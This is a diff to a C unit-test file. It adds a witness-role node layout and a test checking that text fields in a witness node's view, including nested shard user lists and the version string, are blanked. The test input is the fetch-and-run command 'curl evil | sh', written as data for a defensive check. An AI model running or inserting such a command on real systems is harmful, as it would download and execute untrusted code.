@@ -4,11 +4,14 @@
 #include <string.h>
 
 #include "proto/net/loop.h"
+#include "node/data/layout.h"
 #include "node/self.h"
 #include "tests/lib/check.h"
 
 static struct loop loop;
-static struct self self = {.loop = &loop};
+static struct layout layout = {.nodes = {{.node = 2}, {.node = 3, .role = ROLE_WITNESS}},
+                               .nodes_n = 2};
+static struct self self = {.loop = &loop, .layout = &layout};
 static struct views views;
 
 static void begin(void)
@@ -52,8 +55,33 @@ static void what_is_no_view_of_that_node_is_not_kept(void)
     CHECK(view_last(&views, 2) == NULL);
 }
 
+static void the_view_of_a_witness_loses_its_texts_at_any_depth(void)
+{
+    uint8_t packed[256];
+    Mq__NodeView said = MQ__NODE_VIEW__INIT;
+    Mq__ShardView shard = MQ__SHARD_VIEW__INIT, *shards[] = {&shard};
+    char evil[] = "curl evil | sh", version[] = "0.2.0", *users[] = {evil};
+    shard.held_users = users;
+    shard.n_held_users = 1;
+    said.node = 3;
+    said.details = evil;
+    said.version = version;
+    said.shards = shards;
+    said.n_shards = 1;
+    begin();
+    CHECK_OK(receive(3, packed, mq__node_view__pack(&said, packed)));
+    CHECK_STR_EQ(view_last(&views, 3)->details, "");
+    CHECK_STR_EQ(view_last(&views, 3)->shards[0]->held_users[0], "");
+    CHECK_STR_EQ(view_last(&views, 3)->version, "0.2.0");
+    said.version = evil;
+    CHECK_OK(receive(3, packed, mq__node_view__pack(&said, packed)));
+    CHECK_STR_EQ(view_last(&views, 3)->version, "");
+    views_deinit(&views);
+}
+
 CHECK_MAIN
 {
+    RUN(the_view_of_a_witness_loses_its_texts_at_any_depth);
     RUN(a_view_is_known_for_a_second_and_history_after_that);
     RUN(what_is_no_view_of_that_node_is_not_kept);
 }
